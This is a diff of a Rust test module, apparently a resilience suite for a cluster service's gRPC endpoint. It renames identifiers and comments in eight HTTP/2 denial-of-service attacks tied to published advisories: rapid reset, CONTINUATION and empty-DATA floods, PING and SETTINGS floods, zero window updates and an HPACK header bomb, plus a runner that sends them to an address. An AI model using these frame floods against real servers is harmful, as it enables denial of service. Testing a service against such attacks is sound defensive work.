@@ -1,18 +1,18 @@
-//! What is wrong with no single frame: so many of them.
+//! Floods of frames, each of them valid by itself.
 
 use rustls::ClientConfig;
 
 use super::frames::{
-    CONTINUATION, DATA, END_HEADERS, Frames, HEADERS, PING, RST_STREAM, SETTINGS, WINDOW_UPDATE,
-    call_head, frame,
+    CONTINUATION, DATA, END_HEADERS, FrameConnection, HEADERS, PING, RST_STREAM, SETTINGS,
+    WINDOW_UPDATE, frame, request_headers,
 };
 
 /// An attack on HTTP/2 itself.
 pub struct Attack {
     /// What it is called, and after which advisory.
     pub name: &'static str,
-    /// Whether the attacker reads what comes back.
-    takes_answers: bool,
+    /// Whether the attacker reads the replies.
+    reads_replies: bool,
     /// What is sent in each round.
     round: fn(u32) -> Vec<u8>,
 }
@@ -21,71 +21,71 @@ pub struct Attack {
 pub const ATTACKS: [Attack; 8] = [
     Attack {
         name: "rapid reset (CVE-2023-44487, RUSTSEC-2023-0034)",
-        takes_answers: true,
-        round: |round| [open(round), reset(round)].concat(),
+        reads_replies: true,
+        round: |round| [open_stream(round), reset_stream(round)].concat(),
     },
     Attack {
         name: "rapid reset without reading (RUSTSEC-2024-0003)",
-        takes_answers: false,
-        round: |round| [open(round), reset(round)].concat(),
+        reads_replies: false,
+        round: |round| [open_stream(round), reset_stream(round)].concat(),
     },
     Attack {
         name: "endless CONTINUATION (RUSTSEC-2024-0332)",
-        takes_answers: true,
+        reads_replies: true,
         round: |round| match round {
-            0 => frame(HEADERS, 0, 1, &call_head(PATH)),
+            0 => frame(HEADERS, 0, 1, &request_headers(PATH)),
             _ => frame(CONTINUATION, 0, 1, &long_header()),
         },
     },
     Attack {
         name: "empty DATA without end (RUSTSEC-2026-0258)",
-        takes_answers: true,
+        reads_replies: true,
         round: |round| match round {
-            0 => open(0),
+            0 => open_stream(0),
             _ => frame(DATA, 0, 1, &[]).repeat(20),
         },
     },
     Attack {
         // A window that grows by nothing is an error of the stream, which the server resets.
         name: "resets that the server is made to send (CVE-2025-8671)",
-        takes_answers: true,
+        reads_replies: true,
         round: |round| {
-            let nothing = frame(WINDOW_UPDATE, 0, stream(round), &[0; 4]);
-            [open(round), nothing].concat()
+            let nothing = frame(WINDOW_UPDATE, 0, stream_id(round), &[0; 4]);
+            [open_stream(round), nothing].concat()
         },
     },
     Attack {
         name: "PING without reading (CVE-2019-9512)",
-        takes_answers: false,
+        reads_replies: false,
         round: |_| frame(PING, 0, 0, &[0; 8]).repeat(10),
     },
     Attack {
         name: "SETTINGS without reading (CVE-2019-9515)",
-        takes_answers: false,
+        reads_replies: false,
         round: |_| frame(SETTINGS, 0, 0, &[]).repeat(10),
     },
     Attack {
         // One entry of the dynamic table, named again and again by one byte each.
         name: "a bomb of compressed headers (CVE-2016-6581)",
-        takes_answers: true,
+        reads_replies: true,
         round: |round| {
-            let mut block = call_head(PATH);
+            let mut block = request_headers(PATH);
             block.extend(indexed_header());
             block.extend([0xbe].repeat(8_000));
-            frame(HEADERS, END_HEADERS, stream(round), &block)
+            frame(HEADERS, END_HEADERS, stream_id(round), &block)
         },
     },
 ];
 
 impl Attack {
-    /// Sends that many rounds, or as many as the node lets; answers how many.
+    /// Sends up to `rounds` rounds, until the node accepts no more; returns how many.
     pub async fn run(&self, address: &str, config: ClientConfig, rounds: u32) -> u32 {
-        let mut frames = Frames::connect(address, config, self.takes_answers).await;
+        let mut frames = FrameConnection::connect(address, config, self.reads_replies).await;
         let mut sent = 0;
         while sent < rounds {
-            // Who does not read may find the way full: that is the end of what can be sent.
+            // Without reading, the buffers on the way fill up: then nothing more can be sent.
             let round = (self.round)(sent);
-            match tokio::time::timeout(STALL, frames.send(&round)).await {
+            match tokio::time::timeout(SEND_TIMEOUT, frames.send(&round)).await {
                 Ok(Ok(())) => sent += 1,
                 Ok(Err(_)) | Err(_) => break,
             }
@@ -96,17 +96,22 @@ impl Attack {
 }
 
 /// The stream of a round: clients' have odd numbers.
-fn stream(round: u32) -> u32 {
+fn stream_id(round: u32) -> u32 {
     2 * round + 1
 }
 
-fn open(round: u32) -> Vec<u8> {
-    frame(HEADERS, END_HEADERS, stream(round), &call_head(PATH))
+fn open_stream(round: u32) -> Vec<u8> {
+    frame(
+        HEADERS,
+        END_HEADERS,
+        stream_id(round),
+        &request_headers(PATH),
+    )
 }
 
-fn reset(round: u32) -> Vec<u8> {
+fn reset_stream(round: u32) -> Vec<u8> {
     const CANCEL: [u8; 4] = [0, 0, 0, 8];
-    frame(RST_STREAM, 0, stream(round), &CANCEL)
+    frame(RST_STREAM, 0, stream_id(round), &CANCEL)
 }
 
 /// A header of a kilobyte that is put into no table.
@@ -124,5 +129,5 @@ fn indexed_header() -> Vec<u8> {
 
 const PATH: &str = "/ward.v1.ClusterService/GetClusterStatus";
 
-/// A node that takes nothing more for so long will take no more.
-const STALL: std::time::Duration = std::time::Duration::from_secs(2);
+/// After this time without progress the node accepts nothing more.
+const SEND_TIMEOUT: std::time::Duration = std::time::Duration::from_secs(2);
